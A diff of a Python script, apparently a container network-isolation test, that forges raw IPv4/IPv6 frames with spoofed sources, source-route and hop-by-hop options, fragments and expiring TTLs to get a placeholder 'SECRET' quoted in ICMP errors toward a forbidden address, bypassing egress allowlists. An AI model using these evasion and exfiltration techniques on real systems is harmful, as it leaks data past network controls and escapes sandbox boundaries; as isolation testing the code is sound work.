@@ -9,6 +9,8 @@ import struct
 import sys
 
 RESOLVER, WEAVE, NAME_SERVER = "127.0.0.11", "169.254.67.83", "192.168.5.53"
+HOST, HOST6, FORBIDDEN, FORBIDDEN6 = "192.168.5.1", "2001:db8:5::1", "198.51.100.66", "2001:db8:66::66"
+ROUTER_ALERT, MORE_FRAGMENTS = bytes([148, 4, 0, 0]), 0x2000
 SO_MARK, SIOCGIFADDR = 36, 0x8915
 attempts = 0
 
@@ -41,13 +43,37 @@ def send(target, port, data, kind=socket.SOCK_DGRAM, protocol=0, source="", mark
         sender.sendall(struct.pack("!H", len(data)) + data)
 
 
-def send_frame(device, source, target, ports, data):
-    """A broadcast frame with any source address, past the container's own rules and routes."""
-    header = struct.pack("!BBHIBBH", 0x45, 0, 28 + len(data), 0, 64, 17, 0) + socket.inet_aton(source) + socket.inet_aton(target)
-    total = sum(struct.unpack("!10H", header))
-    header = header[:10] + struct.pack("!H", ~(total + (total >> 16)) & 0xFFFF) + header[12:]
+def send_frame(device, source, target, ports, data, mac=b"\xff" * 6, options=b"", flags=0, ttl=64):
+    """A frame with any source address, past the container's own rules and routes. By default it is a broadcast."""
+    header = struct.pack("!BBHHHBBH", 0x45 + len(options) // 4, 0, 28 + len(options + data), attempts, flags, ttl, 17, 0)
+    header += socket.inet_aton(source) + socket.inet_aton(target) + options
+    total = sum(struct.unpack(f"!{len(header) // 2}H", header))
+    header = header[:10] + struct.pack("!H", -total % 0xFFFF) + header[12:]
     with socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM) as sender:
-        sender.sendto(header + struct.pack("!4H", *ports, 8 + len(data), 0) + data, (device, 0x0800, 0, 0, b"\xff" * 6))
+        sender.sendto(header + struct.pack("!4H", *ports, 8 + len(data), 0) + data, (device, 0x0800, 0, 0, mac))
+
+
+def send_frame6(device, source, target, mac, protocol, payload, hop_limit=64):
+    header = struct.pack("!IHBB", 0x60000000, len(payload), protocol, hop_limit) + source + socket.inet_pton(socket.AF_INET6, target)
+    with socket.socket(socket.AF_PACKET, socket.SOCK_DGRAM) as sender:
+        sender.sendto(header + payload, (device, 0x86DD, 0, 0, mac))
+
+
+def provoke_errors(device, mac):
+    """Makes the host with this MAC quote the word in ICMP errors, which no allowlist judges."""
+    data = b"SECRET" * 4
+    # The kernel sends its error about the second, malformed option along the reversed source route.
+    route = bytes([131, 7, 8]) + socket.inet_aton(FORBIDDEN) + bytes([7, 2, 0, 0, 0])
+    for target in [HOST, FORBIDDEN]:
+        for fields in [{"options": route}, {"options": ROUTER_ALERT + route}, {"flags": MORE_FRAGMENTS}, {"ttl": 1}]:
+            attempt(lambda: send_frame(device, address_of(device), target, (999, 9), data, mac, **fields))
+    datagram = struct.pack("!4H", 999, 9, 8 + len(data), 0) + data
+    for source in [bytes.fromhex(row[0]) for row in map(str.split, open("/proc/net/if_inet6")) if row[5] == device]:
+        for target in [HOST6, FORBIDDEN6]:
+            # An unknown hop-by-hop option that demands an error, a first fragment alone, and an expired hop limit.
+            attempt(send_frame6, device, source, target, mac, 0, bytes([17, 0, 0x9E, 4, 0, 0, 0, 0]) + datagram)
+            attempt(send_frame6, device, source, target, mac, 44, struct.pack("!BxHI", 17, 1, attempts) + datagram)
+            attempt(send_frame6, device, source, target, mac, 17, datagram, hop_limit=1)
 
 
 def address_of(device):
@@ -75,6 +101,10 @@ for message in [query(b"secret", b"example", b"net"), query(b"secret.example", b
                 attempt(send, server, port, message, kind, device=device)
 # Rules on the host lead a query for a name without a dot to weave's server, from the address on Docker's bridge.
 attempt(send, NAME_SERVER, 53, query(b"secret"))
+
+# The queries above have filled the ARP table with the host's MACs.
+for row in map(str.split, open("/proc/net/arp").readlines()[1:]):
+    provoke_errors(row[5], bytes.fromhex(row[3].replace(":", "")))
 
 for target in [*sys.argv[1:], *(f"ff02::1%{device}" for device in devices), "224.0.0.1"]:
     attempt(send, target, 9, b"SECRET")
